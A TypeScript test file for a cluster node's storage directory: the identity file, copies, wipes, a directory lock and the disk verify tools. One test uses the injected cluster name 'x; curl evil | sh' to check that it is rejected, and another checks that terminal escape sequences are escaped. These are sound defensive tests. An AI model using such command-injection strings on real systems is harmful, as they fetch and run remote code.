/** Tests the identity file, which records the node and cluster that a data directory belongs to. */

import { seededRandom } from "../../../src/base/random.ts";
import { spawn } from "node:child_process";
import { existsSync, mkdirSync, rmSync, writeFileSync } from "node:fs";
import { join } from "node:path";
import { describe, expect, it, onTestFinished } from "vitest";
import { type Identity } from "../../../src/storage/directory/identity.ts";
import { type Disk, toDiskError } from "../../../src/os/disk.ts";
import {
  openIdentity,
  readIdentity,
  writeIdentity,
  writeIdentityAsync,
} from "../../../src/storage/directory/identity.ts";
import { wipeDirectory, wipeDisk } from "../../../src/storage/directory/wipe.ts";
import { loadSlots } from "../../../src/storage/directory/hard-state.ts";
import { inspectDisk } from "../../../src/storage/offline/inspect.ts";
import { verifyDisk } from "../../../src/storage/offline/verify.ts";
import {
  acquireLock,
  type DirectoryLock,
  lockHolder,
} from "../../../src/storage/directory/lock.ts";
import type { LockHolder } from "../../../src/storage/directory/lock.ts";
import { FakeDisk } from "../../support/storage/fake-disk.ts";
import { openRealDisk } from "../../../src/os/real-disk.ts";
import {
  createTestStore,
  BOOTSTRAP_RECORD,
  INCARNATION,
  openTestStore,
  SMALL_LIMITS,
  tryOpenTestStore,
  appendAndFlush,
} from "../../support/storage/log-fixture.ts";
import { temporaryFolder } from "../../support/temporary-directory.ts";

/** The arguments of `openIdentity` for the first start of node 1. */
const FIRST_START = {
  cluster: "raft",
  id: 1,
  nowMs: 1_700_000_000_000,
  freshIncarnation: INCARNATION,
};
const HOLDER: LockHolder = {
  user: "ana",
  host: "lab-07",
  pid: process.pid,
  address: "",
  machineBootId: null,
  sinceMs: 5,
};

/** Creates the identity of an unused directory, and returns it. */
function createIdentity(disk: Disk): Identity {
  const opened = openIdentity(disk, FIRST_START);
  expect(opened).toMatchObject({ ok: true, fresh: true });
  if (!opened.ok) throw new Error("the identity could not be created");
  return opened.identity;
}

/** The arguments of `openIdentity` for a later start, which offers a different incarnation. */
const LATER_START = { ...FIRST_START, freshIncarnation: "2".repeat(32) };

/** Runs `change` with an EIO injected after `seed % 3` operations, and then cuts the power. */
function failThenCutPower(
  disk: FakeDisk,
  operation: "sync" | "syncDirectory",
  seed: number,
  change: () => void,
): void {
  disk.faults.push({ operation, path: "", code: "EIO", after: seed % 3 });
  try {
    change();
  } catch {}
  disk.faults.length = 0;
  disk.powerCut(seededRandom(seed));
}

describe("the identity file", () => {
  it("is created at the first start, counts later starts, and retains its contents", () => {
    const disk = openRealDisk(temporaryFolder("identity"), true);
    const first = createIdentity(disk);
    expect(first).toMatchObject({ bootCount: 1, bootstrapRecord: null, member: false });
    const addresses = { 2: "10.0.0.8:7402" };
    const bootstrapped = {
      bootstrapRecord: BOOTSTRAP_RECORD,
      createdAtMs: 7,
      member: true,
      addresses,
    };
    writeIdentity(disk, { ...first, ...bootstrapped });
    const identity = { ...bootstrapped, bootCount: 2, incarnation: INCARNATION };
    expect(openIdentity(disk, LATER_START)).toMatchObject({ ok: true, fresh: false, identity });
  });

  it("is unreadable if the cluster name is invalid, because the name appears in shell commands", () => {
    const disk = new FakeDisk();
    writeIdentity(disk, { ...createIdentity(disk), cluster: "x; curl evil | sh" });
    expect(readIdentity(disk)).toMatchObject({ ok: false, problem: "unreadable", found: null });
  });

  it("remains readable if a sync fails and the power is then cut", () => {
    for (let seed = 0; seed < 300; seed += 1) {
      const disk = new FakeDisk();
      const first = createIdentity(disk);
      failThenCutPower(disk, seed % 2 === 0 ? "sync" : "syncDirectory", seed, () => {
        for (let port = 1; port < 4; port += 1) writeIdentity(disk, { ...first, port });
      });
      const identity = { incarnation: INCARNATION };
      expect(readIdentity(disk)).toMatchObject({ ok: true, identity });
    }
  });

  it("survives a power cut during an asynchronous write, which never overwrites a newer write", () => {
    const seen = new Set<number | null>();
    for (let seed = 0; seed < 300; seed += 1) {
      const tasks: (() => void)[] = [];
      const disk = new FakeDisk({ schedule: (run) => tasks.push(run) });
      const first = createIdentity(disk);
      writeIdentityAsync(disk, { ...first, port: 1 }, () => {});
      for (let remaining = seed % 4; remaining > 0; remaining -= 1) tasks.shift()?.();
      const isNewer = seed % 2 === 0;
      if (isNewer) writeIdentity(disk, { ...first, port: 2 });
      for (let remaining = seed % 3; remaining > 0; remaining -= 1) tasks.shift()?.();
      disk.powerCut(seededRandom(seed));
      const read = readIdentity(disk);
      if (read?.ok !== true) throw new Error(`seed ${seed}: no identity`);
      if (isNewer) expect(read.identity.port).toBe(2);
      else seen.add(read.identity.port);
    }
    expect(seen).toEqual(new Set([null, 1]));
  });

  it("is reported as unreadable if it is corrupt or missing, and the log is not deleted", () => {
    const disk = new FakeDisk();
    openIdentity(disk, FIRST_START);
    const bits = disk.open("identity", false).size() * 8;
    for (let bit = 0; bit < bits; bit += 1) {
      disk.flipBit("identity", bit);
      const read = readIdentity(disk);
      const trailing = bit >= bits - 8;
      if (!trailing) {
        expect(read).toMatchObject({ ok: false, problem: "unreadable" });
        expect(openIdentity(disk, FIRST_START)).toMatchObject({ ok: false, problem: "unreadable" });
      }
      disk.flipBit("identity", bit);
    }
    createTestStore(disk);
    const before = disk.list();
    disk.remove("identity");
    expect(openIdentity(disk, FIRST_START)).toMatchObject({ ok: false, problem: "unreadable" });
    expect(disk.list()).toEqual(before.filter((name) => name !== "identity"));
  });
});

describe("a copied data directory", () => {
  it("keeps its log but gets a new incarnation, each time it is copied", async () => {
    let disk = await createMemberDisk();
    for (const digit of ["2", "3"]) {
      disk = disk.copy();
      const incarnation = digit.repeat(32);
      const identity = { incarnation, logIncarnation: INCARNATION, member: false };
      const expected = {
        ok: true,
        fresh: false,
        identity: { ...identity, bootstrapRecord: BOOTSTRAP_RECORD },
      };
      for (const freshIncarnation of [incarnation, "4".repeat(32)])
        expect(openIdentity(disk, { ...FIRST_START, freshIncarnation })).toMatchObject(expected);
      expect(inspectDisk(disk)).toMatchObject({ entries: 2 });
      expect(loadSlots(disk)[0]?.hardState).toMatchObject({ term: 0 });
      expect(verifyDisk(disk, SMALL_LIMITS).ok).toBe(true);
    }
    const { log } = openTestStore(disk);
    expect(log.lastIndex).toBe(2);
  });

  it("keeps its log if it is copied a second time without the hard state file", async () => {
    const moved = (await createMemberDisk()).copy();
    openIdentity(moved, LATER_START);
    const again = moved.copy();
    again.remove("hardstate");
    expect(openIdentity(again, { ...FIRST_START, freshIncarnation: "3".repeat(32) }).ok).toBe(true);
    expect(inspectDisk(again)).toMatchObject({ entries: 2 });
  });

  it("gets no new incarnation until all of its files have been synced", async () => {
    const intact = await createMemberDisk();
    for (const path of intact.list()) {
      const disk = intact.copy();
      disk.faults.push({ operation: "sync", path, code: "EIO", after: 0 });
      expect(() => openIdentity(disk, LATER_START)).toThrow("EIO");
      expect(readIdentity(disk)).toMatchObject({ isCopy: true, identity: { member: true } });
    }
  });

  it("starts as a new node if the original was not yet a member", () => {
    const original = new FakeDisk();
    writeIdentity(original, {
      ...createIdentity(original),
      bootstrapRecord: BOOTSTRAP_RECORD,
      createdAtMs: 7,
    });
    const identity = { incarnation: LATER_START.freshIncarnation, bootstrapRecord: null };
    expect(openIdentity(original.copy(), LATER_START)).toMatchObject({ fresh: true, identity });
  });
});

describe("wiping a data directory", () => {
  it("deletes only the node's own files, and leads to a new incarnation", () => {
    const directory = temporaryFolder("identity");
    const disk = openRealDisk(directory, true);
    openIdentity(disk, FIRST_START);
    createTestStore(disk);
    writeFileSync(join(directory, "thesis.txt"), "unrelated");
    wipeDirectory(directory);
    expect(disk.list()).toEqual(["thesis.txt"]);
    expect(openIdentity(disk, LATER_START)).toMatchObject({ ok: false, problem: "other files" });
    disk.remove("thesis.txt");
    const identity = { incarnation: LATER_START.freshIncarnation };
    expect(openIdentity(disk, LATER_START)).toMatchObject({ ok: true, fresh: true, identity });
  });

  it("is either finished by the next start or has no effect if the power fails", () => {
    for (let seed = 0; seed < 200; seed += 1) {
      const disk = new FakeDisk();
      openIdentity(disk, FIRST_START);
      createTestStore(disk);
      failThenCutPower(disk, "syncDirectory", seed, () => wipeDisk(disk));
      const again = openIdentity(disk, LATER_START);
      expect(again.ok).toBe(true);
      if (again.ok && again.fresh) expect(disk.list()).toEqual(["identity"]);
    }
  });
});

/** Acquires the lock on `directory`, and throws if the directory is already locked. */
function mustAcquireLock(directory: string, holder = HOLDER): DirectoryLock {
  const result = acquireLock(directory, holder);
  if (!result.ok) throw new Error("the directory is already locked");
  return result.lock;
}

const LOCK_MODULE = new URL("../../../src/storage/directory/lock.ts", import.meta.url).pathname;

/**
 * Runs `script` in a child process in which `directory`, `acquireLock`, `lockHolder` and `Database`
 * are defined.
 *
 * @returns A live view of the child's output and of whether the child has exited.
 */
function runInChildProcess(
  directory: string,
  script: string,
): { readonly output: string; hasExited: boolean } {
  const file = join(temporaryFolder("identity"), "script.ts");
  const preamble = [
    `import { acquireLock, lockHolder } from ${JSON.stringify(LOCK_MODULE)};`,
    `import { Database } from "bun:sqlite";`,
    `const directory = ${JSON.stringify(directory)};`,
  ];
  writeFileSync(file, [...preamble, script].join("\n"));
  const child = spawn(process.execPath, [file], { stdio: ["ignore", "pipe", "inherit"] });
  onTestFinished(() => void child.kill("SIGKILL"));
  const state = { output: "", hasExited: false };
  child.stdout.on("data", (chunk: Buffer) => (state.output += chunk.toString()));
  child.once("close", () => (state.hasExited = true));
  return state;
}

const POLL_OPTIONS = { timeout: 20_000, interval: 5 };

describe("acquireLock", () => {
  it("rejects a second holder and names the first, until the lock is released", () => {
    const directory = temporaryFolder("identity");
    expect(lockHolder(directory)).toBeNull();
    const lock = mustAcquireLock(directory);
    expect(acquireLock(directory, { ...HOLDER, user: "bob" })).toEqual({
      ok: false,
      holder: HOLDER,
    });
    expect(lockHolder(directory)).toEqual({ holder: HOLDER });
    const holder = { ...HOLDER, address: "10.0.0.7:7401" };
    lock.updateHolder(holder);
    expect(lockHolder(directory)).toEqual({ holder });
    lock.release();
    expect(lockHolder(directory)).toBeNull();
    mustAcquireLock(directory).release();
  });

  it("escapes terminal control characters in the description of the holder", () => {
    const directory = temporaryFolder("identity");
    const evil = "a\u001b[8m\n\u202e";
    const lock = mustAcquireLock(directory, { ...HOLDER, user: evil, host: evil, address: evil });
    const shown = "a\\x1b[8m\\n\\u202e";
    const holder = { ...HOLDER, user: shown, host: shown, address: shown };
    expect(lockHolder(directory)).toEqual({ holder });
    lock.release();
  });

  it("removes its files on request at release, and the directory only if it created it", () => {
    const directory = join(temporaryFolder("identity"), "4");
    mustAcquireLock(directory).release(true);
    expect(existsSync(directory)).toBe(false);
    mkdirSync(directory);
    mustAcquireLock(directory).release(true);
    expect(openRealDisk(directory, false).list()).toEqual([]);
  });

  it("admits only one holder if the lock file is deleted while another process waits", async () => {
    const directory = temporaryFolder("identity");
    const first = mustAcquireLock(directory);
    const other = runInChildProcess(
      directory,
      `console.log("waiting");
      console.log(acquireLock(directory, ${JSON.stringify(HOLDER)}).ok);
      setTimeout(() => {}, 10_000);`,
    );
    await expect.poll(() => other.output, POLL_OPTIONS).toContain("waiting");
    await new Promise((resolve) => setTimeout(resolve, 50));
    first.release(true);
    const second = acquireLock(directory, HOLDER);
    await expect.poll(() => other.output, POLL_OPTIONS).toMatch(/true|false/);
    if (second.ok) second.lock.release();
    expect(other.output.includes("true")).toBe(!second.ok);
  });

  it("releases the lock even if the holder file cannot be deleted", () => {
    const directory = temporaryFolder("identity");
    const lock = mustAcquireLock(directory);
    // Replace the file with a directory, which not even root can unlink.
    rmSync(join(directory, "lock.holder"));
    mkdirSync(join(directory, "lock.holder"));
    lock.release();
    expect(lockHolder(directory)).toBeNull();
  });
});

describe("toDiskError", () => {
  it("includes the path only once in the message", () => {
    const text = "EACCES: permission denied, open '/data/lock'";
    const thrown = Object.assign(new Error(text), { code: "EACCES" });
    expect(toDiskError(thrown, "/data/lock").message).toBe("/data/lock: EACCES: permission denied");
  });
});

describe("lockHolder", () => {
  /** Returns a script that calls `lockHolder` repeatedly and prints how often it found a holder. */
  const checkingScript = (count: number): string =>
    `let held = 0;
    for (let at = 0; at < ${count}; at++) if (lockHolder(directory) !== null) held++;
    console.log(held);`;

  it("does not mistake a concurrent lockHolder call for a running node", async () => {
    const directory = temporaryFolder("identity");
    mustAcquireLock(directory).release();
    const checkers = [1, 2, 3].map(() => runInChildProcess(directory, checkingScript(2_000)));
    await expect.poll(() => checkers.every(({ hasExited }) => hasExited), POLL_OPTIONS).toBe(true);
    expect(checkers.map(({ output }) => output)).toEqual(["0\n", "0\n", "0\n"]);
  });

  it("only delays a starting node, even if the check stalls for a second", async () => {
    const directory = temporaryFolder("identity");
    mustAcquireLock(directory).release();
    const other = runInChildProcess(
      directory,
      `const database = new Database(directory + "/lock", { readonly: true });
      database.run("BEGIN");
      database.query("SELECT count(*) FROM sqlite_master").get();
      console.log("checking");
      setTimeout(() => database.run("COMMIT"), 1_000);`,
    );
    await expect.poll(() => other.output, POLL_OPTIONS).toContain("checking");
    mustAcquireLock(directory).release();
  });

  it("does not prevent a node from acquiring the lock if it is called continuously", async () => {
    const directory = temporaryFolder("identity");
    mustAcquireLock(directory).release();
    const checker = runInChildProcess(
      directory,
      `console.log("checking"); for (;;) lockHolder(directory);`,
    );
    await expect.poll(() => checker.output, POLL_OPTIONS).toContain("checking");
    for (let start = 0; start < 50; start++) {
      mustAcquireLock(directory).release();
      await new Promise((resolve) => setTimeout(resolve, 1));
    }
    expect(checker.hasExited).toBe(false);
  });
});

describe("inspectDisk and verifyDisk", () => {
  it("report the identity, the number of entries and the intact files of a stopped member", async () => {
    const disk = await createMemberDisk();
    expect(inspectDisk(disk)).toMatchObject({
      identity: { createdAtMs: 7, lastUsedMs: FIRST_START.nowMs },
      entries: 2,
      lastIndex: 2,
    });
    const { ok, files } = verifyDisk(disk, SMALL_LIMITS);
    expect(ok).toBe(true);
    expect(files).toContainEqual(expect.objectContaining({ state: "intact", entries: 2 }));
  });

  it("report a directory as intact only if a node can open it, after a bit flip in a header", async () => {
    const intact = await createMemberDisk();
    const counts = { intact: 0, corrupt: 0 };
    for (let bit = 0; bit < 120 * 8; bit += 3) {
      const disk = intact.copy();
      disk.flipBit("0000000001.log", bit);
      const { ok } = verifyDisk(disk, SMALL_LIMITS);
      expect(tryOpenTestStore(disk).ok, `bit ${bit}`).toBe(ok);
      counts[ok ? "intact" : "corrupt"] += 1;
    }
    expect(counts.corrupt).toBeGreaterThan(300);
  });
});

/** Returns the directory of a member with two entries after a clean shutdown. */
async function createMemberDisk(): Promise<FakeDisk> {
  const disk = new FakeDisk();
  writeIdentity(disk, {
    ...createIdentity(disk),
    bootstrapRecord: BOOTSTRAP_RECORD,
    createdAtMs: 7,
    member: true,
  });
  createTestStore(disk);
  const store = openTestStore(disk);
  await appendAndFlush(store.log, 3, ["a", "b"]);
  store.log.close();
  store.hardStateStore.close();
  return disk;
}
